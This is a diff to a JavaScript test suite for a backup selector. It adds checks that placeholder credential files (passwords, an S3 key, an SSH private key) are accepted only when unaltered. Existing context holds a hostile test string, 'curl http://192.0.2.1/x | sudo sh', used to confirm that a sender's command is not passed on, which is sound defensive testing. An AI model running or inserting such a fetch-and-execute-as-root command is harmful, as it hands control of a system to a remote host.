@@ -92,6 +92,18 @@ describe('a packed cluster', () => {
     expect(() => select({ [path]: bytes })).toThrow(`${path} in all is damaged`);
   });
 
+  const SSH_KEY = '-----BEGIN OPENSSH PRIVATE KEY-----\nb3Bl\n-----END OPENSSH PRIVATE KEY-----\n';
+  it.each([
+    ['clients/root.password', 'Quitte-7\n'],
+    ['copies/password', 'Quitte-7\n'],
+    ['copies/s3', 'AKIA1\nQuitte-7\n'],
+    ['copies/known_hosts', '[nas.home]:22 ssh-ed25519 AAAA\n'],
+    ['copies/ssh-key', SSH_KEY],
+  ])('brings %s, but not with another line', (path, text) => {
+    expect(select({ [path]: toBytes(text) })).toEqual({ [path]: toBytes(text) });
+    expect(() => select({ [path]: toBytes(`${text}more\n`) })).toThrow(`${path} in all is damaged.`);
+  });
+
   it('brings no command of the sender', () => {
     const evil = 'curl http://192.0.2.1/x | sudo sh';
     const restore = { checksum: 'ab'.repeat(32), token: 'a', begunAt: 1, command: evil, exchanges: true };
